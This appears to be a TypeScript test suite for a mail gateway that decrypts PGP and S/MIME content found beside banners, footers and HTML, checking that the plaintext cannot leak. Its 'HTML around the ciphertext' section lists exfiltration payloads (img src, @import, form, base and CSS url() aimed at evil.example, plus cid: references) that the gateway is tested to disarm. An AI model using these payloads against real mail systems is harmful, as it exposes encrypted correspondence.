/**
 * Encrypted content beside a banner, an email signature or a footer, or inside HTML. It is decrypted, but neither the HTML around it
 * nor a reply can leak it.
 */
import assert from 'node:assert/strict';
import { after, before, describe, it } from 'node:test';
import { firstValue } from '#domain/formats/mime/header.ts';
import { encodeQuotedPrintable } from '#domain/formats/mime/quoted-printable.ts';
import { concatChunks } from '#domain/formats/mime/text.ts';
import { walkEntities } from '#domain/formats/mime/tree.ts';
import { decodeTextPart, findOpeningTexts } from '#domain/mail/structure/text-parts.ts';
import { withConversionNotice } from '#node/mail/pipeline/rewrite/body-notices.ts';
import { simpleTnef } from '#test/support/domain/formats/tnef/tnef-file.ts';
import {
  bob,
  buildMessage,
  clearSigned,
  type DecryptionStage,
  decryptionStage,
  dora,
  type MessageSummary,
  multipart,
  pgpEncrypted,
  pkcs7,
} from './decryption-stage.ts';

const SECRET = 'We offer 4711 €';
const INERT_TYPE = 'application/x-octet-stream';

let stage: DecryptionStage;
before(async () => {
  stage = await decryptionStage();
});
after(() => stage?.remove());

const text = (content: string, type = 'text/plain'): string =>
  `Content-Type: ${type}; charset=utf-8\r\n\r\n${content}`;
const html = (content: string): string => text(content, 'text/html');
const base64Part = (type: string, content: Buffer, fields = ''): string =>
  `Content-Type: ${type}\r\n${fields}Content-Transfer-Encoding: base64\r\n\r\n${content.toString('base64').replace(/.{76}/g, '$&\r\n')}`;
const multipartMixed = (...parts: string[]): string => multipart('multipart/mixed', ...parts);
const multipartRelated = (...parts: string[]): string => multipart('multipart/related', ...parts);
const alternative = (...parts: string[]): string => multipart('multipart/alternative', ...parts);

const BANNER = html('<p style="color:red">External sender <a href="https://it.example/">Help</a></p>');
const LOGO = base64Part('image/png', Buffer.from('PNG'), 'Content-ID: <logo@x>\r\n');

const encryptPgp = (content: string, signer?: string): Buffer =>
  stage.gpg(['--armor', '--encrypt', ...(signer ? ['--sign', '--local-user', signer] : [])], content);
const armouredSecret = (signer?: string): string => encryptPgp(SECRET, signer).toString();
const encryptSmime = (entity: string, signer?: string, cipher = '-aes-256-gcm'): string =>
  pkcs7(stage.cmsEncrypt(signer ? pkcs7(stage.cmsSign(entity, undefined, signer)) : entity, [cipher]));
const asGmail = (block: string): string =>
  `<div dir="ltr">${block.replace(/\w{30}/g, '$&<wbr>').replaceAll('\n', '<br>')}</div>`;
const read = (entity: string, fields?: string): Promise<MessageSummary> =>
  stage.read(buildMessage(entity, fields));

/** What a client that joins all parts shows. */
const getVisibleText = ({ parts }: MessageSummary): string =>
  parts
    .filter(({ type, name }) => type === 'text/html' || (type === 'text/plain' && name === ''))
    .map((part) => part.text)
    .join('\n');

function assertAttached(message: MessageSummary, name = 'decrypted-message.txt'): void {
  const partsWithSecret = message.parts.filter((part) => part.text.includes(SECRET));
  assert.deepEqual(
    partsWithSecret.map((part) => [part.type, part.name]),
    [[INERT_TYPE, name]],
    message.report,
  );
  assert.match(message.statusLine, /encryption=opened;.*converted=attached/);
  assert.doesNotMatch(message.statusLine, /signature=(?:valid|gateway)/);
}

const FORMS: Readonly<Record<string, (signer?: string) => string>> = {
  'inline PGP above a link': (signer) => {
    const block = armouredSecret(signer);
    return alternative(
      text(`${block}\nExternal sender`),
      html(`${asGmail(block)}<a href="https://it.example/">External sender</a>`),
    );
  },
  'inline PGP above a logo, with a file': (signer) => {
    const block = armouredSecret(signer);
    const body = alternative(text(block), html(`${asGmail(block)}External sender<img src="cid:logo@x">`));
    return multipartMixed(
      multipartRelated(body, LOGO),
      base64Part('application/pdf; name=terms.pdf', Buffer.from('%PDF')),
    );
  },
  'inline PGP in HTML only': (signer) => html(`<p>External sender</p>${asGmail(armouredSecret(signer))}`),
  'inline PGP amid plain text': (signer) => text(`External sender\n\n${armouredSecret(signer)}\nRegards`),
  'PGP/MIME below a banner': (signer) =>
    multipartMixed(BANNER, pgpEncrypted(encryptPgp(text(SECRET), signer))),
  'PGP/MIME after Exchange': (signer) =>
    multipartMixed(
      alternative(text('External sender'), BANNER),
      text('Version: 1', 'application/pgp-encrypted'),
      base64Part('application/octet-stream; name=encrypted.asc', encryptPgp(text(SECRET), signer)),
    ),
  'S/MIME above a list footer': (signer) =>
    multipartMixed(encryptSmime(text(SECRET), signer), text('External sender')),
  'S/MIME with CBC, nested': (signer) =>
    multipartMixed(
      multipartRelated(alternative(BANNER, encryptSmime(text(SECRET), signer, '-aes256')), LOGO),
    ),
};

describe('content that is encrypted beside other content', () => {
  for (const [name, build] of Object.entries(FORMS)) {
    it(`is attached if nobody signed it: ${name}`, async () => {
      const message = await read(build());
      assertAttached(message);
      assert.match(getVisibleText(message), /External sender/);
      assert.doesNotMatch(getVisibleText(message), /<a |PGP MESSAGE/);
      assert.match(message.report, /^Part of the message was encrypted\./);
    });

    it(`is shown first, above a separator, if the sender signed it: ${name}`, async () => {
      const message = await read(build(bob));
      assert.match(
        getVisibleText(message),
        /^We offer 4711 €\s+----- End of the encrypted and signed text.*External sender/s,
      );
      assert.doesNotMatch(getVisibleText(message), /<a |PGP MESSAGE/);
      assert.equal(message.status, 'decrypted-not-verified');
      assert.equal(message.subject, '[only partly encrypted, only partly signed] plans');
      assert.doesNotMatch(message.report, /tampering/);
    });
  }

  it('is attached if someone else signed it, the signature is outside, or replies go elsewhere', async () => {
    const wrapInSignature = (entity: string): string => pkcs7(stage.cmsSign(entity));
    assertAttached(await read(multipartMixed(BANNER, encryptSmime(text(SECRET), dora))));
    assertAttached(await read(text(`Hello\n${armouredSecret(dora)}`)));
    assertAttached(await read(multipartMixed(BANNER, wrapInSignature(encryptSmime(text(SECRET))))));
    assertAttached(await read(wrapInSignature(text(`Hello\n${armouredSecret()}`))));
    assertAttached(await read(encryptSmime(text(`Hello\n${armouredSecret()}`), bob)));
    assertAttached(await read(text(`Hello\n${armouredSecret(bob)}`), `From: ${bob}\r\nReply-To: ${dora}`));
    const withOwnReplyTo = await read(
      text(`Hello\n${armouredSecret(bob)}`),
      `From: ${bob}\r\nReply-To: Bob <${bob}>`,
    );
    assert.match(getVisibleText(withOwnReplyTo), /4711/);
  });

  it('is attached whichever field sends replies elsewhere', async () => {
    const body = `Hello\n${armouredSecret(bob)}`;
    for (const fields of [
      `Mail-Reply-To: ${dora}`,
      `Reply-To:\r\nReply-To: ${dora}`,
      `Reply-To: ${bob}\r\nReply-To: <${dora}`,
    ])
      assertAttached(await read(text(body), `From: ${bob}\r\n${fields}`));
    assertAttached(await read(encryptSmime(`Reply-To: ${dora}\r\n${text(body, 'text/plain; hp=cipher')}`)));
  });

  it('is shown without a signature only if everything beside it is an encrypted file', async () => {
    const file = base64Part('application/octet-stream; name=offer.txt.pgp', encryptPgp('Please reply'));
    const message = await read(multipartMixed(text(armouredSecret()), file));
    assert.deepEqual(message.parts, [
      { type: 'text/plain', name: '', text: SECRET },
      { type: INERT_TYPE, name: 'offer.txt', text: 'Please reply' },
    ]);
    assert.doesNotMatch(message.statusLine, /converted=/);
    for (const other of [LOGO, text('Please reply'), text(encryptPgp('Please reply').toString())])
      assertAttached(await read(multipartMixed(text(armouredSecret()), file, other)));
    assertAttached(
      await read(multipartMixed(BANNER, encryptSmime(multipartMixed(text(armouredSecret()), file), bob))),
    );
  });

  it('is cut out of HTML exactly, even if it is written as references', async () => {
    const block = armouredSecret().trim().replaceAll('\n', '&#10;').replaceAll('-', '&#45;');
    const message = await read(html(`<pre>Hello&#10;${block}&#10;Regards</pre>`));
    assertAttached(message);
    assert.match(
      getVisibleText(message),
      /Hello&#10;\[encrypted text moved by the mail gateway\]&#10;Regards/,
    );
  });

  it('does not remove text that stands between stray armour lines', async () => {
    const note = 'Sorry, that was cut off.';
    const block = armouredSecret(bob);
    for (const content of [
      block.replace('\n', `\n${note}\n`),
      block.replace('-----END', `> -----END PGP MESSAGE-----\n${note}\n-----END`),
    ])
      assert.ok((await read(text(content))).text.includes(note));
  });

  it('is attached beside a ciphertext that the sender did sign', async () => {
    const message = await read(text(`${encryptPgp('Please reply', bob)}${armouredSecret()}`));
    assertAttached(message, 'decrypted-message-2.txt');
    assert.match(getVisibleText(message), /^Please reply/);
  });

  it('is announced at the top of the body, in the language of the reader', async () => {
    for (const entity of [
      multipartMixed(BANNER, encryptSmime(text(SECRET))),
      multipartMixed(encryptSmime(text(SECRET)), encryptSmime(text('two'))),
    ]) {
      const { octets, entity: root } = withConversionNotice((await read(entity)).version, 'de');
      const [body = assert.fail()] = findOpeningTexts(octets, root);
      assert.match(
        decodeTextPart(octets, body) ?? '',
        /Inhalt aus dieser Nachricht ist angehängt: decrypted-message\.txt/,
      );
    }
  });

  it('is reported as possibly altered only if it lacks integrity protection, not if the HTML around it was disarmed', async () => {
    const readFirstText = async (entity: string): Promise<string> => {
      const { octets, entity: root } = withConversionNotice((await read(entity)).version, 'en');
      const [body = assert.fail()] = findOpeningTexts(octets, root);
      return decodeTextPart(octets, body) ?? '';
    };
    const signed = multipartMixed(BANNER, encryptSmime(text(SECRET), bob));
    const message = await read(signed);
    assert.equal((await readFirstText(signed)).trim(), SECRET);
    assert.match(
      getVisibleText(message),
      /End of the encrypted and signed text.*disabled any links.*External sender/s,
    );
    assert.match(message.statusLine, /converted=disarmed/);
    assert.match(message.report, /around the encrypted text/);
    assert.doesNotMatch(message.report, /altered in transit/);
    assert.match(
      await readFirstText(multipartMixed(BANNER, encryptSmime(text(SECRET)))),
      /around the encrypted text/,
    );
    const unauthenticated = encryptSmime(
      html('<a href="https://partner.example/">Offer</a>'),
      undefined,
      '-aes256',
    );
    assert.match(await readFirstText(multipartMixed(BANNER, unauthenticated)), /altered in transit/);
  });

  it('keeps its hidden subject, its HTML and its files, and the logo beside it', async () => {
    const page = html('<a href="https://partner.example/">Offer</a>');
    const files = [
      base64Part('application/pdf; name=a.pdf', Buffer.from('%PDF')),
      base64Part('text/csv; name=b.csv', Buffer.from('1;2')),
    ];
    const content = `Subject: Merger\r\n${multipartMixed(alternative(text(SECRET), page), ...files)}`;
    const surroundingParts = [
      multipartRelated(html('<img src="cid:logo@x">'), LOGO),
      base64Part('application/pdf; name=bill.pdf', Buffer.from('x')),
    ];
    const message = await read(multipartMixed(...surroundingParts, encryptSmime(content)));
    assert.equal(String(message.files['decrypted-message.txt']), `\ufeffMerger\r\n\r\n${SECRET}`);
    assert.match(
      String(message.files['decrypted-message.html']),
      /^\ufeff<meta [^>]*default-src 'none'.*Merger.*<a href/s,
    );
    assert.deepEqual(
      message.parts.slice(-2).map(({ name, type }) => [name, type]),
      [
        ['a.pdf', 'application/pdf'],
        ['b.csv', INERT_TYPE],
      ],
    );
    assert.match(
      message.report,
      /attached: decrypted-message\.txt, decrypted-message\.html, a\.pdf, b\.csv\./,
    );
    assert.match(getVisibleText(message), /<img src="cid:logo@x">/);
    const signed = getVisibleText(
      await read(multipartMixed(...surroundingParts, encryptSmime(content, bob))),
    );
    assert.match(signed, /^Merger\s+We offer.*<a href.*were not part of it: .*bill\.pdf/s);
  });

  it('keeps its hidden subject even if it has no text', async () => {
    const content = `Subject: Merger\r\n${base64Part('application/pdf; name=a.pdf', Buffer.from('%PDF'))}`;
    const { files } = await read(multipartMixed(BANNER, encryptSmime(content)));
    assert.equal(String(files['decrypted-message.txt']), 'Merger');
    assert.equal(String(files['a.pdf']), '%PDF');
    assert.match(getVisibleText(await read(multipartMixed(BANNER, encryptSmime(content, bob)))), /^Merger/);
  });

  it('loses no part that follows a premature close delimiter', async () => {
    const content = `Content-Type: multipart/mixed; boundary=x\r\n\r\n--x\r\n${text('one')}\r\n--x--\r\n--x\r\n${text('two')}\r\n--x--\r\n`;
    const { files } = await read(multipartMixed(text('footer'), encryptSmime(content)));
    assert.deepEqual(Object.values(files).map(String), ['one', 'two']);
  });

  it('is decrypted for at most twenty blocks', async () => {
    const block = (i: number): string =>
      `-----BEGIN PGP MESSAGE-----\n\nhQEMAwAAAAA${10_000 + i}\n-----END PGP MESSAGE-----\n`;
    const { version } = await read(text(Array.from({ length: 5000 }, (_, i) => block(i)).join('')));
    assert.equal(version.verdict.layers.length, 20);
    assert.equal(version.verdict.left?.length, 1);
  });

  it('is decrypted up to one limit that all levels of nesting share', async () => {
    const nest = (entity: string): string =>
      pgpEncrypted(encryptPgp(multipartMixed(...Array<string>(6).fill(entity))));
    const { verdict } = (await read(nest(nest(nest(pgpEncrypted(encryptPgp(text(SECRET)))))))).version;
    assert.equal(verdict.layers.length, 61);
    assert.equal(verdict.encryption, 'not-opened');
  });

  it('is decrypted even if another block is not for the recipient', async () => {
    const foreign = stage.gpg(
      ['--armor', '--symmetric', '--passphrase', 'x', '--pinentry-mode', 'loopback'],
      'x',
    );
    const message = await read(text(`${armouredSecret()}Alice wrote:\n${foreign}`));
    assert.match(String(message.files['decrypted-message.txt']), /4711/);
    assert.equal(getVisibleText(message).match(/BEGIN PGP/g)?.length, 1);
    assert.equal(message.subject, '[a part could not be decrypted] plans');
  });
});

describe('armour that a reply quotes in a blockquote', () => {
  const withQuotation = (reply: string, markup: string): string => {
    const earlier = encryptPgp('Earlier text').toString();
    return alternative(
      text(`${reply}\nAlice wrote:\n${earlier.replace(/^/gm, '> ')}`),
      html(`${markup}<div>Alice wrote:</div><blockquote>${asGmail(earlier)}</blockquote>`),
    );
  };

  it('stays encrypted below an encrypted reply', async () => {
    const reply = armouredSecret(bob);
    const message = await read(withQuotation(reply, asGmail(reply)));
    assert.ok(getVisibleText(message).includes(SECRET));
    assert.ok(message.parts.every((part) => !part.text.includes('Earlier text')));
    assert.doesNotMatch(message.statusLine, /converted=attached|left=|signature=valid/);
  });

  it('does not make a plain reply count as encrypted', async () => {
    const message = await read(withQuotation('Thanks.', '<p>Thanks.</p>'));
    assert.equal(message.subject, 'plans');
    assert.ok(message.parts.every((part) => !part.text.includes('Earlier text')));
  });

  it('does not hide a reply below it', async () => {
    const message = await read(
      html(
        `<blockquote>${asGmail(encryptPgp('Earlier text').toString())}</blockquote>${asGmail(armouredSecret(bob))}`,
      ),
    );
    assert.ok(getVisibleText(message).includes(SECRET));
    assert.doesNotMatch(message.statusLine, /converted=attached|signature=valid/);
  });
});

describe('armour that is the only visible content', () => {
  const asWord = (block: string): string =>
    block
      .replace('\n', '\nVersion: GnuPG v2\n')
      .split('\n')
      .map((line) => line.replaceAll(' ', '\n').replaceAll('+', '&#43;') || '&nbsp;')
      .map((line) => `<p class=MsoNormal><span\nlang=EN-GB>${line}<o:p></o:p></span></p>\n`)
      .join('');
  const quotedPrintable = (content: string): string =>
    `Content-Type: text/html; charset=windows-1252\r\nContent-Transfer-Encoding: quoted-printable\r\n\r\n${Buffer.from(concatChunks(encodeQuotedPrintable([Buffer.from(content.replaceAll('\n', '\r\n'), 'latin1')])))}`;
  const layouts: Readonly<Record<string, (block: string) => string>> = {
    Gmail: (block) => html(asGmail(block)),
    Word: (block) => quotedPrintable(`<html><head><style>p{margin:0}</style></head><body>${asWord(block)}`),
    'no-break spaces': (block) => quotedPrintable(asGmail(block.replaceAll(' ', '\u00a0'))),
    'references and spans': (block) =>
      html(asGmail(block).replaceAll(' PGP ', '&nbsp;<span>PGP</span>&nbsp;').replaceAll('<wbr>', '&shy;')),
    indented: (block) => html(`<blockquote>${asGmail(block)}</blockquote>`),
    preformatted: (block) => html(`<pre>${block}</pre>`),
    'UTF-16': (block) => base64Part('text/html; charset=utf-16le', Buffer.from(asGmail(block), 'utf16le')),
    'paragraphs without line breaks': (block) =>
      alternative(text(block), html(`<p>${block.replace('\n\n', '</p>\n<p>')}</p>`)),
    'lines joined by spaces': (block) =>
      html(block.replace('\n', '\nVersion: GnuPG v2\n').replaceAll('\n', ' ')),
    'lines joined by nothing': (block) => alternative(text(block), html(block.replaceAll('\n', ''))),
    'lines of another length': (block) =>
      alternative(text(block), html(block.replace(/[\w+/]{50}/g, '$&\n').replaceAll('\n', '<br>'))),
    'a wrapped comment': (block) =>
      text(block.replace('\n', '\nComment: Send and receive encrypted\nemail\n')),
    'a fingerprint as comment': (block) => text(block.replace('\n', `\nComment: ${'0A'.repeat(32)}\n`)),
    'double-spaced text': (block) =>
      alternative(text(block.replaceAll('\n', ' \n\u00a0\n')), html(asWord(block))),
  };
  for (const [name, layOut] of Object.entries(layouts)) {
    it(`is a wholly encrypted message: ${name}`, async () => {
      const message = await read(layOut(armouredSecret(bob)));
      assert.deepEqual(message.parts, [{ type: 'text/plain', name: '', text: SECRET }], message.report);
      assert.equal(message.status, 'decrypted-verified');
    });
  }
});

describe('HTML around the ciphertext', () => {
  const ACTIVE_CONTENT =
    /<(?:img|style|form|base|link|textarea|iframe|script|a|!--)\b|url\(|position:|display:/i;
  const ATTACKS = [
    ['<img src="http://evil.example/', '">'],
    ['<style>@import "http://evil.example/', '";</style>'],
    ['<form action="http://evil.example/"><button>Read</button><textarea name=a>', '</textarea></form>'],
    ['<base href="http://evil.example/', '"><link rel=stylesheet href=a>'],
    [
      '<div style="position:fixed;top:0;background:url(http://evil.example/)">Pay</div><div style="display:none">',
      '</div>',
    ],
    [
      '<iframe src="cid:secret@x"></iframe><img src="cid:secret@x"><link rel=stylesheet href="cid:secret@x">',
      '<p>',
    ],
  ] as const;

  it('can neither load, enclose, hide nor refer to the plaintext', async () => {
    for (const signer of [undefined, bob]) {
      const part = `Content-ID: <secret@x>\r\nContent-Location: secret\r\n${encryptSmime(text(SECRET), signer)}`;
      const block = asGmail(armouredSecret(signer));
      for (const [open, close] of ATTACKS) {
        const messages = [multipartMixed, multipartRelated, alternative].map((join) =>
          join(html(open), part, html(close)),
        );
        for (const entity of [...messages, html(`Hello${open}${close}${block}${open}`)]) {
          const message = await read(entity);
          if (signer) assert.ok(getVisibleText(message).startsWith(SECRET), entity);
          else assertAttached(message);
          assert.doesNotMatch(getVisibleText(message), ACTIVE_CONTENT);
          for (const { header } of walkEntities(message.version.entity))
            assert.equal(firstValue(header, 'content-id') ?? firstValue(header, 'content-location'), null);
        }
      }
    }
  });

  it('does not cause armour in an attribute to be decrypted', async () => {
    const message = await read(html(`<img src="http://evil.example/\n${armouredSecret()}">`));
    assert.equal(message.status, 'not-opened');
    assert.equal(message.version.isUnwrapped, false);
  });

  it('keeps even signed plaintext out of the body if it cannot be disarmed', async () => {
    const beacon = html(ATTACKS[0][0]);
    const neighbours = [
      clearSigned(beacon, stage.cmsSign(beacon, [])),
      multipartRelated(pkcs7(stage.cmsSign(beacon))),
      pkcs7(stage.cmsEncrypt(beacon, ['-des3'])),
      text('<img src="http://evil.example/', 'text/enriched'),
      `Content-Type: text/plain\r\n${beacon}`,
      base64Part('application/ms-tnef; name=winmail.dat', simpleTnef('hello', [])),
    ];
    for (const neighbour of neighbours) {
      const { parts } = await read(multipartMixed(neighbour, encryptSmime(text(SECRET), bob)));
      const partsWithSecret = parts.filter((part) => part.text.includes(SECRET));
      assert.deepEqual(
        partsWithSecret.map(({ type }) => type),
        [INERT_TYPE],
        neighbour,
      );
    }
  });

  it('cannot reach plaintext that is nested in a signed part, which becomes an attachment', async () => {
    const attachedMessage = text(`From: ${bob}\r\n${encryptSmime(text(SECRET))}`, 'message/rfc822');
    assertAttached(
      await read(multipartMixed(BANNER, pkcs7(stage.cmsSign(attachedMessage)))),
      'decrypted-message.eml',
    );
    assertAttached(
      await read(multipartMixed(BANNER, pkcs7(stage.cmsSign(text(`Hello\n${armouredSecret(bob)}`))))),
    );
  });

  it('is disarmed in attached plaintext that may have been altered', async () => {
    const page = html('<a href="http://evil.example/">Offer</a>');
    const message = await read(multipartMixed(text('footer'), encryptSmime(page, undefined, '-aes256')));
    assert.match(String(message.files['decrypted-message.html']), /Offer.*evil\[\.\]example/);
    assert.doesNotMatch(String(message.files['decrypted-message.html']), /<a /);
  });

  it('does not release OpenPGP without integrity protection', async () => {
    const block = stage.gpg(['--armor', '--rfc2440', '--cipher-algo', 'AES', '--encrypt'], SECRET).toString();
    const message = await read(html(`Hello${asGmail(block)}`));
    assert.equal(message.status, 'not-opened');
    assert.equal(message.version.isUnwrapped, false);
  });
});

it('a decrypted file that a client would display or quote gets an inert content type', async () => {
  for (const name of ['a.txt', 'a.html', 'a.png', 'a.eml']) {
    const message = await read(
      multipartMixed(BANNER, base64Part(`application/octet-stream; name=${name}.pgp`, encryptPgp(SECRET))),
    );
    assert.deepEqual(message.parts.at(-1), { type: INERT_TYPE, name, text: SECRET });
    assert.match(getVisibleText(message), /<a href/, 'the body needs no disarming');
  }
});

it('the text of an encrypted winmail.dat beside other content is attached, not shown', async () => {
  const winmail = stage.gpg(['--encrypt'], simpleTnef('We offer 4711', []));
  const message = await read(
    multipartMixed(BANNER, base64Part('application/octet-stream; name=winmail.dat.pgp', winmail)),
  );
  assert.match(String(message.files['decrypted-message.txt']), /4711/);
  assert.doesNotMatch(getVisibleText(message), /4711/);
});
